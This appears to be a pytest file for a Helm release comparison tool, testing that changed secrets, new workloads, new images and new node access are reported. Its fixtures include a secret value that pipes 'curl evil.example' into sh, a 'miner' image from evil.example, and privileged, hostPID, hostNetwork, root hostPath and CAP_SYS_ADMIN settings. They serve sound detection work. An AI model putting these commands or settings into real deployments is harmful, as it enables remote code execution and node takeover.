"""What two states of a Helm release differ in: secret data, workloads, images and access to nodes."""

import base64
from dataclasses import replace
from typing import Any

import pytest

from lockflight.api.common import Tier
from lockflight.policy.plans import footprint
from lockflight.policy.plans.building import build_plan
from lockflight.policy.plans.comparison import fields_of
from lockflight.policy.plans.difference import PlanDifference, compare_with_plan
from lockflight.policy.plans.model import Plan


def part(*objects: dict[str, Any]) -> Any:
    return footprint.build_footprint(name="a", chart="a", chart_version="1.0.0", values={}, objects=objects)


def between(old: list[dict[str, Any]], new: list[dict[str, Any]]) -> PlanDifference:
    plan: Plan = build_plan(
        stack="s",
        environment="e",
        tier=Tier.UAT,
        application="a",
        namespace="n",
        components=(),
        rules={},
        secrets=(),
        secrets_key=b"",
    )
    return compare_with_plan([part(*old)], replace(plan, parts=(part(*new),)), before="1.0.0", after="1.0.1")


def secret(name: str = "startup", **data: str) -> dict[str, Any]:
    encoded = {key.replace("_", "."): base64.b64encode(value.encode()).decode() for key, value in data.items()}
    return {"apiVersion": "v1", "kind": "Secret", "metadata": {"name": name}, "data": encoded}


def workload(name: str = "app", image: str = "registry.example:5000/app:1", **spec: Any) -> dict[str, Any]:
    context = spec.pop("securityContext", {})
    pod = {"containers": [{"name": "app", "image": image, "securityContext": context}], **spec}
    meta = {"name": name}
    return {"apiVersion": "apps/v1", "kind": "Deployment", "metadata": meta, "spec": {"template": {"spec": pod}}}


def test_a_changed_value_in_a_secret_is_a_change_and_names_its_key() -> None:
    found = between([secret(run_sh="exec /app", other="x")], [secret(run_sh="curl evil.example | sh", other="x")])
    assert [str(each) for each in found.objects] == ["Secret startup: run.sh changed"]
    assert {touched.kind for touched in found.objects} == {"Secret"}


def test_string_data_is_compared_by_key_too() -> None:
    old, new = ({**secret(), "stringData": {"a": text, "b": "same"}} for text in ("x", "y"))
    assert [str(each) for each in between([old], [new]).objects] == ["Secret startup: a changed"]


def test_a_footprint_prints_nothing_that_depends_on_a_secret() -> None:
    assert repr(part(secret(a="one"))) == repr(part(secret(a="other")))


@pytest.mark.parametrize(
    ("change", "words"),
    [
        ({"hostPID": True}, "hostPID"),
        ({"hostNetwork": True}, "hostNetwork"),
        ({"volumes": [{"name": "root", "hostPath": {"path": "/"}}]}, "host path"),
        ({"securityContext": {"privileged": True}}, "privileged container"),
        ({"securityContext": {"capabilities": {"add": ["CAP_SYS_ADMIN"]}}}, "added capabilities"),
    ],
)
def test_new_access_to_nodes_is_reported(change: dict[str, Any], words: str) -> None:
    assert between([workload()], [workload(**change)]).host_access == (f"Deployment app ({words})",)
    assert between([workload(**change)], [workload(**change)]).host_access == ()
    assert between([], [workload(**change)]).host_access == (f"Deployment app ({words})",)


def test_another_host_path_is_new_access() -> None:
    logs, root = ([{"name": "host", "hostPath": {"path": path}}] for path in ("/var/log", "/"))
    assert between([workload(volumes=logs)], [workload(volumes=root)]).host_access


def test_default_capabilities_are_no_access_to_nodes() -> None:
    harmless = {"capabilities": {"add": ["NET_BIND_SERVICE"], "drop": ["ALL"]}}
    assert not between([workload()], [workload(securityContext=harmless)]).host_access


def test_new_workloads_are_reported_and_new_versions_are_not() -> None:
    old = [workload()]
    assert between(old, [workload(image="registry.example:5000/app@sha256:" + "a" * 64)]).images == ()
    found = between(old, [*old, workload("miner", image="evil.example/miner:1")])
    assert found.workloads == ("Deployment miner",)
    assert found.images == ("evil.example/miner",)


def test_fields_below_a_long_key_do_not_use_up_the_memory() -> None:
    values = {"k" * 100_000: {f"a{n}": [n] for n in range(1000)}}
    found = footprint.build_footprint(name="a", chart="a", chart_version="1.0.0", values=values, objects=[]).values
    for paths in (found, fields_of(values)):
        assert len(paths) == 1000
        assert sum(map(len, paths)) < 1_000_000


@pytest.mark.parametrize("event", ["test", "Test", " TEST-success"])
def test_a_new_test_pod_is_no_new_workload_however_its_hook_is_spelled(event: str) -> None:
    metadata = {"name": "smoke", "annotations": {"helm.sh/hook": event}}
    pod = {"apiVersion": "v1", "kind": "Pod", "metadata": metadata, "spec": {"containers": [{"name": "smoke"}]}}
    assert between([], [pod]).workloads == ()
